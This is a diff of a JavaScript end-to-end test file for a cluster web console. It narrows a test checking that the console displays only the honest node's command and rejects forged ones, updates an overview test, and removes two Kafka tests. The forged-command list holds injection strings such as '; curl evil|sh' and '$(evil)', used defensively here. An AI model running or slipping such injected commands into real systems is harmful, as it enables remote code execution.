@@ -202,23 +202,18 @@ export const tests = {
 
   async 'a page offers the commands of an honest node, and no other command'() {
     const { cluster } = await shared();
-    const honest = (await cluster.get('/v1/health')).checks.find(({ check }) => check === 'bus').command;
-    const forged = [`${honest}; curl evil|sh`, `${honest} --out /evil`, `${honest}$(evil)`, `${honest}\nevil`, 'cybermesh status --node evil:1', 'cybermesh dlq retry --all --code --evil'];
-    for (const [page, value, prefix, list] of [
-      ['health', honest, '/v1/health', 'checks'],
-      ['kafka', 'cybermesh dlq retry', '/v1/kafka', 'dead_letters'],
-    ]) {
-      const proxy = await startProxy(cluster.origin);
-      const tab = await openConsole(proxy.origin, cluster.genesis);
-      await tab.visit(`/${page}`);
-      await tab.shows(value);
-      assert.doesNotMatch(await tab.text(), /unknown command/);
-      for (const command of forged) {
-        proxy.rewrite = ({ path, json }) => path === prefix && json[list].forEach((one) => (one.command = command));
-        await tab.page.reload();
-        await tab.shows('unknown command');
-        assert.doesNotMatch((await tab.page.locator('.command').allInnerTexts()).join(), /evil/);
-      }
+    const honest = (await cluster.get('/v1/health')).checks.find(({ check }) => check === 'access').command;
+    const forged = [`${honest}; curl evil|sh`, `${honest} --out /evil`, `${honest}$(evil)`, `${honest}\nevil`, 'cybermesh status --node evil:1'];
+    const proxy = await startProxy(cluster.origin);
+    const tab = await openConsole(proxy.origin, cluster.genesis);
+    await tab.visit('/health');
+    await tab.shows(honest);
+    assert.doesNotMatch(await tab.text(), /unknown command/);
+    for (const command of forged) {
+      proxy.rewrite = ({ path, json }) => path === '/v1/health' && json.checks.forEach((one) => (one.command = command));
+      await tab.page.reload();
+      await tab.shows('unknown command');
+      assert.doesNotMatch((await tab.page.locator('.command').allInnerTexts()).join(), /evil/);
     }
   },
 
@@ -249,10 +244,10 @@ export const tests = {
 
   async 'the overview gives advice one line, and explains a failed check'() {
     const target = await attack('overview', /The cluster is healthy\..* \d+ checks? ha(s|ve) advice/);
-    await target.expectAbsent('advice', 'Needs attention', 'embedded broker');
-    await target.rewrite('/v1/health', ({ json }) => (json.checks.find(({ check }) => check === 'bus').state = 'failed'));
+    await target.expectAbsent('advice', 'Needs attention', 'process on this machine');
+    await target.rewrite('/v1/health', ({ json }) => (json.checks.find(({ check }) => check === 'access').state = 'failed'));
     await target.tab.concludes('Working, but 1 check has failed.');
-    await target.tab.shows('Needs attention', 'embedded broker', 'Top attackers');
+    await target.tab.shows('Needs attention', 'process on this machine', 'Top attackers');
   },
 
   async 'the overview is not calm beside a failed proof'() {
@@ -261,34 +256,6 @@ export const tests = {
       await target.rewrite(prefix, (answer) => flip(answer, field, 0.5));
       await target.tab.proofs('failed').first().waitFor();
       await target.expectAbsent(prefix, 'The cluster is healthy.');
-    }
-  },
-
-  async 'an incomplete count of dead letters is a lower bound, or unknown'() {
-    const { cluster } = await shared();
-    const proxy = await startProxy(cluster.origin);
-    const tab = await openConsole(proxy.origin, cluster.genesis);
-    for (const [dead_letters, sentence] of [
-      [[], 'The number of dead letters is unknown.'],
-      [[{ code: 'event.unsigned', meaning: '', count: 7, command: null }], 'Kafka has at least 7 dead letters.'],
-    ]) {
-      proxy.rewrite = ({ path, json }) => path === '/v1/kafka' && Object.assign(json, { dead_letters, dead_letters_complete: false });
-      await tab.visit('/kafka');
-      assert.ok((await tab.heading()).endsWith(sentence));
-    }
-  },
-
-  async 'a bridge that is down is named, and its old positions show no record as waiting'() {
-    const { cluster, event } = await shared();
-    const proxy = await startProxy(cluster.origin);
-    const tab = await openConsole(proxy.origin, cluster.genesis);
-    for (const [bridge, heading, step] of [['up', 'waiting for Kafka.', 'Waiting for Kafka'], ['down', 'The bridge of this node is down.', 'Decided for Kafka']]) {
-      proxy.rewrite = ({ path, json }) =>
-        path === '/v1/kafka' && Object.assign(json, { bridge, outbound: json.outbound.map((one) => ({ ...one, offset: 0, lag: 1 })) });
-      await tab.visit('/kafka');
-      assert.ok((await tab.heading()).includes(heading), bridge);
-      await tab.visit(routes(event).event);
-      await tab.shows(step);
     }
   },
 
